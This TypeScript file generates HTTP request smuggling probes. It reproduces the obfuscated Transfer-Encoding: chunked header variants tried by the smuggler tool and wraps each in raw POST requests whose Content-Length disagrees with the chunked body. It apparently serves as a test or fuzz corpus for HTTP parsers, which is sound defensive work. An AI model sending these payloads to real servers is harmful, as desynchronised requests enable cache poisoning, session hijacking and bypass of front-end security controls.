/**
 * The spellings of `Transfer-Encoding: chunked` that smuggler (defparam/smuggler) tries, made by the rules of its three
 * configurations, in the messages it sends them in.
 */

export interface Spelling {
  readonly name: string;
  readonly lines: string;
}

/** Where characters are put: before the name, behind it, before the value and behind it. */
const places = ['before name', 'behind name', 'before value', 'behind value'] as const;
type Place = (typeof places)[number];
type Insertions = Readonly<Partial<Record<Place, string>>>;

const range = (first: number, last: number): readonly number[] =>
  Array.from({ length: last - first + 1 }, (_, at) => first + at);
const hex = (code: number): string => code.toString(16).padStart(2, '0');

/** The field with these characters in it; the usual space before the value stays unless something stands there. */
function spell(put: Insertions): string {
  const before = put['before value'] ?? ' ';
  return `${put['before name'] ?? ''}Transfer-Encoding${put['behind name'] ?? ''}:${before}chunked${put['behind value'] ?? ''}`;
}

/** One character at one place. */
const singles = (codes: readonly number[]): readonly Spelling[] =>
  codes.flatMap((code) =>
    places.map((place) => ({ name: `${hex(code)} ${place}`, lines: spell({ [place]: String.fromCharCode(code) }) })),
  );

/** The same character at two places. */
function pairs(codes: readonly number[]): readonly Spelling[] {
  const twoPlaces = places.flatMap((one, at) => places.slice(at + 1).map((other) => [one, other] as const));
  return codes.flatMap((code) =>
    twoPlaces.map(([one, other]) => {
      const character = String.fromCharCode(code);
      return { name: `${hex(code)} ${one}, ${other}`, lines: spell({ [one]: character, [other]: character }) };
    }),
  );
}

const chunked = 'Transfer-Encoding: chunked';

/** A character between the field and another one, alone or beside half of a CRLF. */
function joined(code: number): readonly Spelling[] {
  const c = String.fromCharCode(code);
  const lines = [
    `X: X${c}${chunked}`,
    `${chunked}${c}X: X`,
    `X: X\r${c}${chunked}`,
    `X: X${c}\n${chunked}`,
    `${chunked}\r${c}X: X`,
    `${chunked}${c}\nX: X`,
  ];
  return lines.map((line, at) => ({ name: `${hex(code)} joins, ${at}`, lines: line }));
}

const named = (lines: readonly string[]): readonly Spelling[] =>
  lines.map((line) => ({ name: JSON.stringify(line), lines: line }));

/** Set `default`: 13 characters in ten ways, and four lines. */
const usualCodes = [0x01, 0x04, 0x08, 0x09, 0x0a, 0x0b, 0x0c, 0x0d, 0x1f, 0x20, 0x7f, 0xa0, 0xff];
export const usual: readonly Spelling[] = [
  ...named([
    ` ${chunked}`,
    'Transfer-Encoding:\tchunked',
    'Transfer-Encoding\t:\tchunked',
    'Transfer-Encoding : chunked',
  ]),
  ...singles(usualCodes),
  ...usualCodes.flatMap(joined),
];

/** Set `doubles`: 161 characters, each at every pair of places. */
export const doubles: readonly Spelling[] = pairs([...range(0x01, 0x20), ...range(0x7f, 0xff)]);

/** Set `exhaustive`: 160 characters at each place, and 28 lines. */
export const exhaustive: readonly Spelling[] = [
  ...named([
    ` ${chunked}`,
    'Transfer-Encoding:\tchunked',
    'Transfer-Encoding\t:\tchunked',
    'Transfer Encoding: chunked',
    'Transfer_Encoding: chunked',
    'Transfer Encoding:chunked',
    'Transfer-Encoding : chunked',
    'Transfer-Encoding:  chunked',
    'Transfer-Encoding:\x0bchunked',
    'Transfer-Encoding: chunked, cow',
    'Transfer-Encoding: cow, chunked',
    'Content-Encoding: chunked',
    'Transfer-Encoding:\n chunked',
    'Transfer-Encoding: "chunked"',
    "Transfer-Encoding: 'chunked'",
    'Transfer-Encoding: chunk',
    'TrAnSFer-EnCODinG: cHuNkeD',
    'TRANSFER-ENCODING: CHUNKED',
    `${chunked}\r`,
    `${chunked}\t`,
    `Transfer-Encoding: cow\r\n${chunked}`,
    'Transfer\r-Encoding: chunked',
    'Transfer-Encoding: cow chunked bar',
    'Transfer-Encoding:\xffchunked',
    'Transfer-Encoding: ch\x96nked',
    'Transf\x82r-Encoding: chunked',
    `X:X\r${chunked}`,
    `X:X\n${chunked}`,
  ]),
  ...singles([...range(0x01, 0x1f), ...range(0x7f, 0xff)]),
];

/** Bodies that end elsewhere by their length than by their chunks, and the lengths that go with each. */
const bodies = [
  ['0\r\n\r\nX', [6, 5]],
  ['1\r\nZ\r\n0\r\n\r\n', [4, 11]],
] as const;

function messages(lines: string): readonly string[] {
  const more =
    'Host: a\r\nUser-Agent: Mozilla/5.0\r\nContent-type: application/x-www-form-urlencoded; charset=UTF-8\r\n';
  const head = `POST /?cb=1 HTTP/1.1\r\n${lines}\r\n${more}`;
  return bodies.flatMap(([body, lengths]) => [
    ...lengths.map((length) => `${head}Content-Length: ${length}\r\n\r\n${body}`),
    // Not theirs: without a length nothing but the coding can frame the body.
    `${head}\r\n${body}`,
  ]);
}

/** Every message of these spellings; characters above 0x7f as that byte, and as smuggler sends them, in UTF-8. */
export function spelledMessages(spellings: readonly Spelling[]): readonly (readonly [name: string, text: string])[] {
  return spellings.flatMap(({ name, lines }) => {
    const inUtf8 = Buffer.from(lines).toString('latin1');
    const written = inUtf8 === lines ? [lines] : [lines, inUtf8];
    return written.flatMap(messages).map((text, at) => [`${name}, ${at}`, text] as const);
  });
}
